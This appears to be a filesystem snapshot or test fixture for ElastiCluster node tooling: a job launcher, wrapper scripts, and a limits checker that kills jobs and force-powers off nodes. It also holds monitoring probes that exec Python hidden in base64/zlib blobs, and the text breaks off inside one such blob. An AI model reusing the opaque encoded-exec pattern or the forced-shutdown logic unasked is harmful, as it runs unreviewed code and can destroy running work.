            if "PBS_JOBID" in os.environ and "PBS_O_INITDIR" not in os.environ:  # PBS starts in the home directory
                os.chdir(ROOT / "work")
            # HTCondor copies the files in its scratch directory back.
            is_scratch = os.environ.get("_CONDOR_SCRATCH_DIR") == str(Path.cwd())
            outside = "" if is_scratch or ROOT.resolve() in Path.cwd().parents else str(Path.cwd())
            if result.exists():
                with contextlib.suppress(OSError):
                    result.with_suffix(f".{time.time_ns()}.restart").touch()  # the client reports it
            log = find_log(task)
            own_logs = [log] if log and task.line is not None else []
            name = str(log or "").replace(f"{ROOT.resolve()}/work/", "", 1)
            details = {"tasks": task.total, "outside": outside, "log": name}
            if unset := list_unset_variables(task):
                details["unset"] = unset
            save_status(result, exit_code=None, **details)
            if outside and not outside.startswith("/home/"):  # only the client knows whether it fetches those
                warn(err, f"A directive starts the job in {outside}, whose files are not fetched.")
            merged = os.path.sameopenfile(1, 2)
            streams = [Stream(1, [out, *own_logs], ordered=merged), Stream(2, [err, *own_logs], ordered=merged)]
            started = time.monotonic()
            status, signalled = supervise(task, streams)
            for error in {stream.error for stream in streams} - {""}:
                warn(err, f"Some of the job's output could not be written: {error}.")
            if own_logs and os.WIFSIGNALED(status):
                cause = f"signal {os.WTERMSIG(status)} ({signal.strsignal(os.WTERMSIG(status))})"
                warn(own_logs[0], f"The task was ended by {cause} after {time.monotonic() - started:.0f} s.")
            limit = load("launch.json")["resources"].get("seconds") or math.inf
            for target in (err, *own_logs) if signalled and time.monotonic() - started >= limit else ():
                warn(target, f"The time limit of {limit} s has passed. To raise it, use `--time`.")
            save_status(result, exit_code=get_exit_code(status), signalled=signalled, **details)
            exit_like(status)


        def warn(log: Path, text: str) -> None:
            with contextlib.suppress(OSError), log.open("ab") as file:
                file.write(os.fsencode(f"WARNING: {text}\n"))


        if __name__ == "__main__":
            main()
    /home/admin/elasticluster-runs/a-run-83afc2/lock:
      mode: '644'
      text: ''
    /home/admin/elasticluster-runs/a-run-83afc2/original:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/original/work:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/original/work/job.sh:
      mode: '755'
      text: |
        #!/bin/sh
        #TOY --tasks 2
        echo "task $ELASTICLUSTER_TASK got $1"
        tr a-z A-Z <input.txt >"output.$ELASTICLUSTER_TASK"
        [ "$ELASTICLUSTER_TASK" = 1 ] || exit 7
    /home/admin/elasticluster-runs/a-run-83afc2/script:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/tasks:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/tasks/list:
      mode: '644'
      text: '{"numbers": null}'
    /home/admin/elasticluster-runs/a-run-83afc2/variables:
      mode: '600'
      text: '{}'
    /home/admin/elasticluster-runs/a-run-83afc2/work:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/work/input.txt:
      mode: '644'
      text: |
        data
    /home/admin/elasticluster-runs/a-run-83afc2/work/job.sh:
      mode: '755'
      text: |
        #!/bin/sh
        #TOY --tasks 2
        echo "task $ELASTICLUSTER_TASK got $1"
        tr a-z A-Z <input.txt >"output.$ELASTICLUSTER_TASK"
        [ "$ELASTICLUSTER_TASK" = 1 ] || exit 7
    /home/admin/elasticluster-runs/a-run-83afc2/wrapper:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2/wrapper/job.sh:
      mode: '755'
      text: |+
        #!/bin/bash -p
        #TOY --tasks 2
        export ELASTICLUSTER_TASK=$TOY_TASK ELASTICLUSTER_TASKS=$TOY_TASKS
        exec /usr/bin/python3 -IS /home/admin/elasticluster-runs/a-run-83afc2/launcher.py "$(/bin/grep SigIgn /proc/self/status)" "$@"
        echo "task $ELASTICLUSTER_TASK got $1"
        tr a-z A-Z <input.txt >"output.$ELASTICLUSTER_TASK"
        [ "$ELASTICLUSTER_TASK" = 1 ] || exit 7

    /lib/systemd/system-shutdown:
      mode: '755'
    /lib/systemd/system-shutdown/elasticluster-limits: &id007
      mode: '755'
      text: |
        #!/bin/sh
        [ ! -e /run/elasticluster-limits/reason ] || cat /run/elasticluster-limits/reason >/dev/console
    /run/elasticluster-limits:
      mode: '755'
    /run/elasticluster-limits/current: &id008
      mode: '644'
      text: ''
    /run/elasticluster-limits/lock: &id009
      mode: '644'
      text: ''
    /run/systemd:
      mode: '755'
    /run/systemd/system:
      mode: '755'
    /var/lib:
      mode: '755'
    /var/lib/elasticluster-limits:
      mode: '755'
    /var/lib/elasticluster-limits/awake-until:
      mode: '644'
      text: |
        1767225600
    /var/lib/elasticluster-limits/check.sh: &id010
      mode: '644'
      text: |
        #!/bin/sh
        state=/var/lib/elasticluster-limits run=/run/elasticluster-limits
        now=$(date +%s)
        mkdir -p $run
        [ -s $run/booted ] || echo "$now" >$run/booted
        read -r booted <$run/booted
        mkdir -p $state/boots
        touch -d "@$now" "$state/boots/$booted"
        read -r delay grace <$state/delays
        read -r due reason <<END
        $(grep -hs '^[0-9]' $state/deadlines $run/idle | sort -n)
        END
        [ -n "$due" ] || due=$((now + 86400))
        [ -e $run/current ] || [ "$due" -ge $((booted + grace)) ] || due=$((booted + grace))

        announce() { # once per key
          [ ! -e "$run/announced-$1" ] || return 0
          : >"$run/announced-$1"
          echo "<5>$2"
          echo "$2" | timeout 5 wall
        }

        override() { # UNIT LINE...
          directory=/run/systemd/system/$1.d
          shift
          mkdir -p "$directory"
          printf '%s\n' "$@" >"$directory/limits.conf"
        }

        if [ "$now" -lt "$due" ]; then
          if [ -e $run/stopped ]; then # the deadline moved at the last moment
            xargs systemctl start --no-block <$run/stopped
            rm $run/stopped
          fi
          if [ "$reason" != idle ] && [ $((due - now)) -le 600 ]; then
            announce "$due" "ElastiCluster: the $reason runs out at $(date -d "@$due"). This node will then power off."
          fi
          exit 0
        fi

        announce "$due-now" "ElastiCluster: powering off ($reason). Running jobs will be terminated."
        grep -s . $state/stop-first | while read -r unit; do
          if systemctl -q is-active "$unit"; then
            echo "$unit" >>$run/stopped
            systemctl stop --no-block "$unit"
          fi
        done
        [ "$now" -ge $((due + delay)) ] || exit 0

        echo "elasticluster-power-off $reason $now" >$run/reason
        echo "$now" >$state/powered-off
        grep -s . $state/kill-jobs | while read -r unit; do
          case $unit in
            *.scope) override "$unit" '[Scope]' TimeoutStopSec=5 ;;
            *) override "$unit" '[Service]' KillMode=control-group TimeoutStopSec=5 ;;
          esac
        done
        override poweroff.target '[Unit]' JobTimeoutSec=180 JobTimeoutAction=poweroff-force
        systemctl daemon-reload
        systemctl start --no-block --job-mode=replace-irreversibly poweroff.target || systemctl poweroff --force
    /var/lib/elasticluster-limits/cluster: &id011
      mode: '644'
      text: |
        535867b8-8b43-4ab0-9683-5bfcc57dd074
    /var/lib/elasticluster-limits/deadlines: &id012
      mode: '644'
      text: |
        serial 1767225600000
    /var/lib/elasticluster-limits/delays:
      mode: '644'
      text: |
        135 900
    /var/lib/elasticluster-limits/kill-jobs: &id013
      mode: '644'
      text: |
        slurmd.service
        gridengine-exec.service
        slurmstepd.scope
    /var/lib/elasticluster-limits/monitor.json:
      mode: '644'
      text: |
        {"cluster": "535867b8-8b43-4ab0-9683-5bfcc57dd074", "coordinator": null, "port": 288, "idle": 1800, "job_processes": ["slurmstepd: [", "sge_shepherd", "condor_starter"], "volatile": {"directories": ["/tmp", "/dev/shm", "/run"], "scratch": [], "disk_models": []}, "probes": [{"argv": ["runuser", "-u", "admin", "--", "/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJydWWtz28YV/e5fsUU+CFApmHIST0ctO3VdJXXqWh5ZbZqhOMQSWIgbgVgEC0jmsPzvPffu4kFKbjvRjE1gn/d57gN6U5m6EXZrX+SmFqXcqImoZLOeCGvaOlVCl2IenqhC2kanRWsbVcdVIbcrY+5tXJpMFXp1MhEn/jGutvT2lajbPL8QpflFXoh3Hz5Op+cTcfNqei7OMFVaYUpBW+xtGQTBX1VRqdoKJgKjZ1ZnSti01lVjQYsqGyELU96JR92shZLp2s/G4uO2WeOwr+PfYWEjy0zWmQAltay3uKXYxrjgtrwt89psxHKZt01bq+VSaMe8LEvTyEab0tIqP5qaslGfG5zTD/1szTBvbP9o21VVm1TZ0dB2eG7Upsp1oYYBvVGemtQUhUr57liu0o6kt7Io5KqALt5B3qOnxtR+JykJxHU7PuLVzzTbSkNQfuJNuZ2ID9BrdtNWdM7NtlL/lDWxeiNm3WsY3AQRjb2/+nSz/P76zdtLTJ5PhfgK0ocwMitWqnlUqhTNWonm0Qizsqp+cJITJhdSFMZCTGZFB92WKYzGimtl26IJBxKii9tS4A9aucFJpm1Ss1HuADxtoMFYJImqa1MnidAW46ZUZ4UuldhAyvIObECoDakX0k9J9J2S6eRaQcNlCju6gP02btA2Ga66wG/dD+CO0QDfOHonPWVL3gRrL8ZMvQejP5jV81y9IRFASrJhUZEl1aTnGlZpG7BjyQNKKGkiVm3jVmpMPJr6Hqsyoyy8oBH3pXmMO6aSTFsoPV0nAk8NdrfarrGS7iCZn/Cx8BacT6fBF7yx8YlxT193os5GzJYsrf61u2w0VKtfWtUqssZBILxW5XArrFsuQ6uKPBJnf6RtXiKDRkQekGR2tCjW2Z50SyJR2ROZuDVE1F6sJYlDeB9jjNBN4NRBd2Nj6K469fbDVE+Yd1ZfXhiImOyZICLTJS/AQBBgQN+VsuhHbi6v/47Ru9q0leOTvKRu4bLMmLPnQdvXbTkYrqB/nlnSQc2LJ4xaoETUUltyTlkK9TlVFfmO0DnWilzqwvbafpd723HHalKnLopOSELmgAOReA6TzkcndBItJsBMHGcJW4SsFVOUrnWR1Ypu9XbFnCZuF+D0GhiPe2vV4kIr7ulW6cQhIERTclCA0mRGPluopmG4aaCnMiuU+PTu+3cfbsbmRg+mcjgxE/M8ODtzpM127ncPgWOQ7jpjzmbfYuQ0nC9IOO5uVVgl5lgF/SsaKrNgES3c6bK+e6CjAy8Q2u1vJI3X4UZ+Dv3cREzj8yia9Nay6MxYZowxMzaceGPgg6bUaRiJ33a25JcaXjYAf0w2SERAAWXVNjO2solIZcXBBjtplMxo4nDGzoJaIZCmCrSma5Xez76TYDHqwEk2LUmLrooHQDtCJiLCr4R1v/pGwDdCP/KbmZiyPT7h5o89rxHhu4vRH99fv5pOv0F49qyG554Wj7kdMQ438YPwi8NM3Q9j03g4D3ZewvPpYg+D1+TpHMA9iTv3uw9GAIxrjjYytxQnvNXvOr+Op/m+s/yALGWQC1uLJzy2VaEbYteG0fzsfDGOEl18cpRMxrxMxvx6tfX84TbPBF9FQNLfHg3Y5BQf/gpgOkJRQhpHcA82hPh9wuMumpDcSdBOzOTwjuzeDx0i4Qay2I6snqJZ7yNMjTNjbwbg2G2OXaAc0B3ZTkyXhuP50fojtfjRp3Y03h4dKGnYwj7YI7/zoCWlVz4EUF50wenQxA1wIle6wC/+LVbbRlk/tekyBIx/cC5NP3721P+ax1IhLWgoys+xmFy8WTy75V6paknc9oGDfXriQwetHKuTiYc+iXxgq9noFInflp02aynv28biDcS7WZlCp4iV5T3htGcbaqMsIUduYR5V1seOH32wSYg/oD8FknYj7b2QFTwBqYBIekoTJtplEabImBYyLOzVOejhCMUIcgTopXoEfyTumGxtSbVDmAfxjofobR/vjI3vVFPpLIz2MXYEUb85bkviJ9xoSyFxae4ZHqMOjF16z3iAU0ylyhC7JvRytfzx+urD+5+gA357e3355qZ7ufzX2/eAePP69WsyQZIByYyV5VABI/6Wpt6OzJhdBmfkGd82kIDg9LiCQyKMknhGW7xfOBM5HGbTwWHpGrMHh53y8ujJKR2ppNSRqTw9EAsPDhxx1P0RnfFjDcQNvQPEigOIgy7KQgg60n6aw2TkJOSHnjsyRwm4Dp/S3tsTGy+bABAB2W4YPc9GS4sPuCjtLOSNhKthhJ+lpEVLiuFHExs/ER1RQvKx2zIdHTxaQVbnfYdv8lO5LsntLg4XftE8O/Bpq0w2X8Ke52Hni4gDsPkSeHjsoKEBO97reyUu8rZML5IxCCYue6aql+PhulcmMvo8R4mNBM9B6uNaYZpSaUxlQ4AAUxJ3/2qr6YMFq0xbJ6CI7YIsuxsGqrGAo8FiamQlS5YURpHQEClPiwgvFTcywn/XtqA9Ts4jic76p8Ow4tL6TqEVgDREjQNQ6Cvw+XyBknlxHLInoi2RHo/X0SIU2wvIjnQFSlQht0OIn8ZfsyJvDiKAwlzCdybuyFHZICzs3+YAbJHwXEJBkqtvRwwifaWx9vcdPzRHnZouXg5K/f9z28c1RSPSFN/pY7q4mAkmM4yi55PKP/SXjFTGq2wB6Ycsjuei+qAAWFCu682S2gih6y6oI1V0/ZC5r8AXCxYqVZH90JOMyVfI1lXaiT85IfMxNcTdPOoU5kJVDgXkStXaoJSrUD/3QfUKwhs1PDqcVqVp72B2K5XK1lIw72t/7Utwqo6gN6pif6baSoHXTBTUP2PKrHwaXCEGy8m96gURRkMexmGfljz1jvliKBG85IeWzqH4LZhXWcgHxcAkoIPrRY2uHOGdg9SVcuoBmxddG2TS9QZ8epsSRLiK+r9ksX2zCNkGcKPecmWfJCipoOCNTQBmd/rBN5wsaqSsLVRNy33aCvmZ7mo2SnfxYPYQFS6Ix52LZ3oSO6zZIyeCsKkQZuvGjbJtjEVCpur+Dt1wLc0NmmTnR/eCDqB+RhIcyLc/+V1DlJHSVqo7C6WAo1Z0yXqycwOj8zh3oxbXakN1PQqgO6nLUetjI6slzBQeooqQwgGpb+wyEL0HMMrI7MXgQG6m0DjZRaSZ+HbK6sp02sxZkTdPfSlJdnQScM3fFtJrtCdttdzbQK0OtSR8cgIGCNXtoBPf9yzTtq4pwLh2rO36lTe8/iMQ9PKzSltKAKkFiQx3wprZkNX4xjAUwa5QKjiUbjpXZWk+PSdkijiLq4ZgOtIX8R3SVAyxhoXcrDIpHLOh64wf8hx5oXZO8qehZxz7R1gpCtDaKWttkLNsJPX4QruWNWoiGhr8pGvxzl2twSogNY208JNWSNKTxEc7VyolCbsO4iaDTd95pNPBVQ2vNnAvAiS+tgc16r/SQWJDwATjfECIh3FQX1U9AO19SzLmlb6ss773igSJ2nHsnHysu88DI+WeZGfHyKZLZhrWRnlSGLykN+TWuuSBmF6R48GoYRyWdP+yNqbpjnU3dT3KjrPZeC9nKv4WTkwOLhoytUnfbwheUv8pGFnPSJOXKGw/NTLlTIUhPb0f2Q71AQZdUtMlKJHRBWysYUcHrkFqKrlTHfZ0czHz4/Lqb9FxknxYmHR/XCfOHAlIzGAtS09o2H1kiF1HWpEzyXr7HSdGtcr151kQc5vpDLyCgllPxXEO3cmHGjF0Itn44QrXuhRXny5ZgJAKRp6hd+jnePjjgoTQYdffvr8QO+ymNgAv73pB9LdlYx/papR8W7XkkAXm8H9Y8UegwZWOS23fDF93H5WcmiWI4hx4OGlCHxTWxBO7EX+VeNB108oCUQpPptwQbI1jjOt/EMqQxZMNeHIGVmR9127YonvDp9bhS2pzv0w3nDcF0UEG7NpW4Sq4vZ0G0fz8ou9c0Z9xVz54zidi3j2cEnpxIZSplPPg/vJoMWr4fXo9fX3QSgH8hqenOQkdgQK57DOS/FhTqCA53qstwCEbcUZdZvHDp6sPSJR+hnZ7mHlLdteDdkUfUJLk++urf3yc7dx3B6f6JInFJ9dUO1rsYMjOKMoMGQJe2c2sAWAdA01FlIb0zS7O2k1lQ8fYOKNxPC9Xrd1SPjOOjiMEdsz4RPM5aUiQRGeID1d/uRQ/XP0ZZHGyTaDMnyqB1yVrArcQWldSj1py3UdPniYgZFoGVTtOAroimAwrwcgJQlB4skRQAdAs6bur60n6j7A9hQ7LWQBk0ewGTs5s+Tmy3oOPpP/jc28Xq7ueo5Mj7fZW5JHUK203sBIgc8MWNZ2eB3D8gKhQeAp0VlAjPGgtiR8jVJrtJ8/tfHW40+Q5O894s+u6iQDuBP3TqlyW/IUFqUbQHdv9Up6v+VvBbL4LCO5oB8mUDu0vait69R9gMPAKbxWSeff29X7RHddZ5zzgegy1RYkotGaYpHotC7qlgB+FdXlApZWmJncpdr5lfHuSyuYWarw9eamaFOHLNgzFJ1HXM93zQWwHi4sXdCAhEX2GmE8Xvjn3wgG2SkMSIIUD92G/+8wf0FwAO3qQtQ1pP2pn5Nk2RjoMJ5HUHHfZT7OtFK2IfPoTRS/+A1Br0AY="], "demand": false}, {"argv": ["runuser", "-u", "admin", "--", "/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJzFfXt340Zy7//7KbBMzjUoUxjNeNdJtOYm4xnZ1s5YmiPJ6ySSDgGRTRErEGAAUDIjK5899auqRjceGo+dm3t1dk0Sj+7qer+6J11virIOql31u2VRBnmyNpNgk9SrSVAV23JugjQPLsPPTJZUdTrPtlVtymiTJbuborirorxYmCy9+WwSfKZfo80Ov/4uKLfL5WGQF/+RHAbHJx8ODl5OgotXBy+DfbqVV0GRB3iluspHo9F3JtuYsgoYCLq6X6ULE1TzMt3UFcFi8jpIsiK/DR7SehWYZL7Su1HwYVevaLAvon+kB+skXyTlIiBIyqTc0SzZLqIJrvKrfFkW62A2W27rbWlmsyCVxSd5XtRJnRZ5haf06rzIa/NTTeM0l/5WFe5+UTVfq+3NpizmpvIu7dz32qw3yzQz7kK6NgrNvMgyM+e5o+RmbkF6k2RZcpMRLY4J3963uij1TRCJgLNvfKCfeqfebVJClN54ne8mwQnRdXGx3WCci93G/DUpsdSLYGp/hqOL0RjX3p+eX8y+PXv95ohuvjwIgr8j7BMyFlVwY+oHY/KgXpmgfiiC4qYy5b1gLiiWQRJkRUVoKm4w0FU+J6apgjNTbbM6dCCMD6/ygP6IKhc0UrGt58XayAD0bU0UjII4NmVZlHEcpBVdL3Kzn6W5CdaE5eSWlkFIrUFewv4cqLdExsilIQrnc+KjQ+LfWi5W9YKmOqTPsrlAc3gXeEbvN+i0mPFLxO2Zv6j3tNC/FDfDq3oNFBCWkppRBU4qQeeSuLKqaTkVJCAnIk2Cm20tT6Z046Eo7+ipRWEqkoI6uMuLh8guKl6kFRF9vooD+lbT29u0WtGTmAM4/4yHJWmh8TEayYIyG48YNfDZEdOFt9icsdX8tJN5l0rzH1uzNeBGhxB+1ixJrOi52SysTLYcB/t/xmuKEUeRYDkCZh7xUJQunkBboMQsejiRZwDUU7BKgI5AZYx1RFqPhByYm14MZao95R+GesJrZ/Its4JQDH6GilikOT9AF0YjupDe5knWXLk4Ovuert6WxXYj64SUlFsSWV6Y8LOj9tk2d4wb4P+6WNCg5IcnrLUIkqBM0grCmeSB+WluNpCdIF3Ss8EySbOqofbxUnlHhk1BzjTLLJKCZEnqIIh1hbGV0QlGwsNQmLGsLGaOSErDEM1XabYoDWZVvuKVxvIWqdMz0vE0b2m2NGEV3GHWRNAREBKLnI0CES1ZQGYzU9esbmqiU77ITHB+/O3xyYXPbvhSbERPTIPL5Wh/X0CbPsrnEyGcLmKufV7Z9I90ZS+8vAZyZG6TVSa4pKeI/gaX8sXoenwtoyfl7T2GHilC8LbOCIqX4Tr5KdR7k+AgejkeTxpuubZsnCxYx0yZcaJ1QTJY5Ok8HAefW17SRwt+zCn+CDwIIIgA+WZbT5nLJsE82bCxoTdxFWw0ET1TTUelIUM6NwTrfGXmd9NvElri2CqnpN4CW5gqcgqto5kAhD5J3P3qDwHJRqhXfj8NDpgfe6v5c7PWMfS72OgP789eHRz8gcyzLjV8qbCozrXAiN6kDzK/NFhRNpfpJf/ycvSoGL48uH4ihk8h6WzAFcRH+XwaeQqYpum8yKuFnVCuf7RyHR0snyznj8ApDi/MLQp4VG2ytMZyq3B8uf/y2rcS1j4JJBN/LRN/vUq2Zn00my6Cp4IiaWYfO90khA9/g2LqaFFoGgG4UTbQ+I3DIxNNgHcgWtAMgRewGzkUjUQzgGMtWA1E00ZGGBphY2UDWrG8HImhdNqdvJ0Ik4b+fe/5Dln0ap+P/NfHLSK5V1gGG80vEjSDe6UmAH7RIbtDE7nAjlwuhj/4ObjZ1abSW2vrIdD1ExFpfOjdPf0sHnJDbkENK39JD0PE6+vBV+6M2cyw2sZwsExP1HTgSZ+cDDzRE+CTbi3W6Zwcvx0L7WILv28XBa8JveubIkvnZCvzO+hpXTaRDV7CknyL4sEsGtvxoxqbGOsj7Q9Dsl0n1V2QbEgSyBUI4gbSmIEWL6LIFgwLGIveTZcED1so1iAdhZ6bB1of0B2B12aIHcLlKHrkS/j1FD0WVXRr6k26CMdPEb0xGjcvR9sc6wnXaQWTOCvuWD2OrTIW9571AY1SbEwe0lsT/Did/Xh2evL+34gG/OvN2dHrC/vj6F/fvCcVX3z55ZdgQeAAOGNiiVagKzpLXe48NmaRoTGWC57NgUDG6eGGBJLMKNDjvaJyISzSvsysQ4PNV3S3NdgePz7ujWJBBVE9VukPSA+2BvRWZP8AZ/RQksYNVQAiwwZEVBe8EKiOeXObzeRYMKSXhoZcUgi4CvuwN/zEzMssQBqBvN1wPLyMLR5urSKvpiG/CL0ajuljluChGWx458Zab4w7kAA/1S6fewN7T4DrVHZ4Jr21THOI3WH7wWfZ0yqf7WaR1M/pnmG186zGIWXznPJQ3YFLTne8T+9McLjc5vPD2FeCsXjPiHrZHq4aYpJHv1xSiE0OnqjUh5Wh23Cl6dbCGQhaVEJz/2auaYwFkyytBEFj5gtwtr1MWo0RPHYcU5JXMmNM0VVyaABKP4hQrMgVT/9L2gLvCJ49jE6bb22zIm69JeiGFGlIMQ4phSYCv7y8ppD5umuyJ8E2J/fYfw4PUbB9TbgDrQgSkyU7Z+IPoi+YkBctC2DoXsxzxjKkFzYEFfF/tSSFHcR8L4aR5OhbgCFLv0np2T/Z9eAeMjXWXjqifrpv+7CCNQKleE616cHhNGAww/F42Kn8qpnEIxk/VWWE/ZDRMWTVHQGIg5ZpuZ4hjRBKdsF0SGHzIZcagV9fM1IRRTaXeh6TRsiVRNqxjhyDfYqS0F0/pHNiF0Q5MMgbU6YFhXIbip8bo3pKyPMSHlZPm7zY3hLb3Zh5sq1gzJvYP9UQHNER0Q1R7N8QWxla6yLIkD9jyKqkb1wJDRU796ZBRDh2fhibfTzSl47LaxciKOZdSqeN/ooWbxYhDxSRTiLtILkob0pP34lKvTFCHlrmoU2DTGxuQN3bOVSERNQf8WKbZBF5G6Q3yh1H9nFMIRUReF3FpMxu03tNOFUUIy22mSnxuLqthL/CTs1MKRM7tidU0QSRn7kYyEk80jNP5BMRshEIM3fTjMm2LipyyEzZzJHWHEtzgiZ+1KtPAQZAPiMetfDbjHxcAzIQ7cbYsSgUEGgD66zHj3LBG499N6S4btaI6ykAuk3S3Et9rJPNjNiUJMRkIcwByOeLDKFeFRg8surQCZDcyVIaWSzSNPjjAZNrkc7rSybkRV+W4vgRI5Fe09lC/Bw/gVpbzm1QrE5kiXnkmBYArV45mmjeM59vyxIGRtKxlc1XXvDzH0iDHv1k5ls4gEhBkoc7YcqswTWaGCZCsCjkhgQqra2oMjb744QMEXtxG2dMPXph3SFuRYTWMEvWN4skkMWGkhlvr3msSLVC8i8uZxzpV+JSCkBLIdaqIJ9lnSDHF1arpKSYCJecnNgU76XEGkwCkMmjwr+lhpz0OFZrJ6FSHLPokN1kZdNkHjE6raokqS5IvKCQeNpGqSH/ioGCNRQTMec9mXhiDuRVzT1pe01JRvykhnWV5l7JQUI6joWTh5X5VDHC9wSfdTVbmvOiidvgJ4WjF/hFvnWa84UIP8nHI6Ym5qhA+xdlUdR2WJnJ5ijtyqb+u+yp6CzsmLQmcp7apMk3jF4g/zTyuMej5BEFtud1MmdPhVX6/M7jHeQBHC2RdBnl5NGNmFlDCwdNQ65pwpnqsIGbg5kfZ6fvxl0nuR2Y2D+OE6cCAjlmxC0zBTS0RYZIMtIGwpSUu2/YMSrNMv1pOoo4zbRPayUIpg0UXR/a4geJGIwIHm8/IanL4PT8iBFIWKErA/C6fI6qPw5IoB0em9mfDoNHehtpAH7c5oLwt2Nm92jlOd+VmbHJosXRf8MNF4GcKHVDbU2Gr2xRScicEFDsA7uRJigorLAmFiOuStynZb1NMrJS9K3I11Bbvo2R/Ae0DDgePKDguKUk5e12zRzdMD5Shy+Q5n4xX7PfNBq3PGBJW4U3o6urg9H48uVhk7nCXyFT3uvKJ8Gl/bIH7cWB0MLM2Q9uJh9fewm/8y8PvmylUkj9hnt7SyCdDAX5sgOY/FDCVACPd2ZHymHhrQxZ5uAv56cn5Cj9jajbqJk34LtGaW9QQInjb89Of/gwfZS6g5A+jqPgXJJqnYdFDVVTWBnnIdBPFrOqIIXVVTQbQBqiZhcttutNFcrCfI9G1jy72VY7+DO+dfQ0sCxGHc0hbCQEEsYITk7fHgV/Of2awGJnG0qZS5Wkr3OmBM0Cbb1JUi8lZ4uefBuKkGFxpJaVjDDFaOKepIV8RiaoW5yd4YEIkltFJFMG1Vh8amGWg8eqFnep2OxYxikyhcZPWRi49Mp8X5dJXi2h/n+5xgqcvkECg8VGK7xzDwesvEhsoUJpQbcVgxDHBTt6zn+OIR4xwYZS2booeUT4iyRlpOUCpMgiLhpjynad+cPFdy+RSuXPP/Lnq4N//NW1X+LGvGh+keO+8svAfuWX3v3tldxJcA5fkLD0K2u6x6eTbl2X0f/dDyfvkEwOvvoqeMWlW1YlgicOYDglQGgmXTc35NALaRDoCMVt9g/aOFlPEAxCGWYkYbXJsooLVQwQolAyPJqST7h8Raglyszevr54PQlmZ0fnx/9+9Ja+nb87/vCBv/1w8ua71yffHr1FlMyKbcKfL/XzlX5+QcSdnfzw/ddHZzOMQq++Pf72iOIY/KKXiQ+/eNVaoS3Nnt+lm41ZsGkKj2yRrVN0rhCElUS0bSZZCSheXb84O7y4VNwbullBs4KV2fXR1Aqz9H2Sow67wN1qRRJzZ0vRFqIjBDfPlYqdE8MxUER0ynY04+02S0oRTuLAe0hGlf6nESc4XkvqluAjdZGTGdMqiF8Fl2xUU75dd8rhNJj3cy2Jp+Y3UjP6slvINyi6PbOQXOCfNOETI+fGrFKUL50teF2T9N9siWi+hkMW5xApKRZ3fbkoJeNN6EdWPLUlbHaQyOyY2r5CXJlxlEGkI5xoqks4NebBY8mJQRslPKo31pz0yy0CMq6PchKzg9XghzxDxo2xhKAMTQkQipK8ZPpCamy+CfY3ZMDcsPcpaSTOyGARWuS3KStUakng8p33ghYakhb1IY2kGMvg+O1EK8U0OToDWhZPC2ggwaEwnDKBYNb1NCjemgtu8Zb0DDeTup2kbFVDJGDcf2ln/heyyRtT1jvXEpAVUj1wPQFQaP2wi90hLvczsOOPDAlO+PThZK0te18V2b1kCiVPSyu0HqM3GmH0Gy6qMOnYsVkmpfiEZses1rBEzPYq0qHjWLkjR/jE5X5T+cU3ByJ5aDbpmeGLZKQ9aNNqBic1zUM/r7xnFUaKaB7XuulhnYR4S9Lp0O7V5SGBnbvQQ66OrznN2r7IQuJFjXngTenBlywWs4r0wsqN2kPqUOYHIiEhidoj1lSsyRIPli7S2KNlRLnIJSqlekgBHPKY9NFCX7Ux85Q4xheLgWR6JyGeqCqTzqOqmN+ZWiJ9ikXSDeulhbnnlKHYR5fcIY8qNYse7LjLFebofHZ8fnb0rYAUceGGDYe99/b4rHtPfoITPeSTUzKzlifUxiWNxz5thRyarQ05eKKaEon5HpDeMpmpxaDZSiOZC+77qPkB6dnprVIqzew8gZghf4uOTk6PTi4mQfPrgtbY/OQVN7/OL16/P/JWOWMBmkmmwa13JkkZ9s4H1u756Jor7WPLD7h5km6A+ZBkd1rWQf6hVVK2lWGpvPrpNlab1xNGPyoBmkSaHTaFYLa95KJ0knScCgAXzDTfLqp3YCjJRFHwuyzaoxb5TJHRGVlxQ2PxkDTWMF5tmbpJQ8lq/KoTAocA0QQqcpKhkfRxcCSOJJoOKgncUZ8mFkIERwyElKCFEKlCSR7FQEWM9EG2hTvqOQp6S3zP5M5YV4yxQ4ojjjPgK3aDMR+vWFmT4VyoeXzdK5uTz8imXuwDeCQWStJs1Z3oP4zVDCw296Ys7kyOJc3Tcg4D3Q05OVE15Q9rEELXz0Mh8DS4nKG2PGtUWMgdaHUZ4qUx2pmctUMyrg49XnfGHD0IoP8g0zARmXYeky/ZoE/RukVaseb5JrbhF+PKkF4uiPDCL0VOAbFzZw2X1nfFaHdr4tXMIonmhCmCmYs4C1PBqoXOesgkaqzHjP3ZhE09sTkUCeOuX3LOOSvo5gFsQkcZcqjw/DEstOCIZrZQTO7QVMZrJ/18je3jifV2Z2rJ2CUUl5D/3OWA5Ygz6k9IQrZx0a9V4HaT5uZCXTcfKZbV4q/p9tOs4WU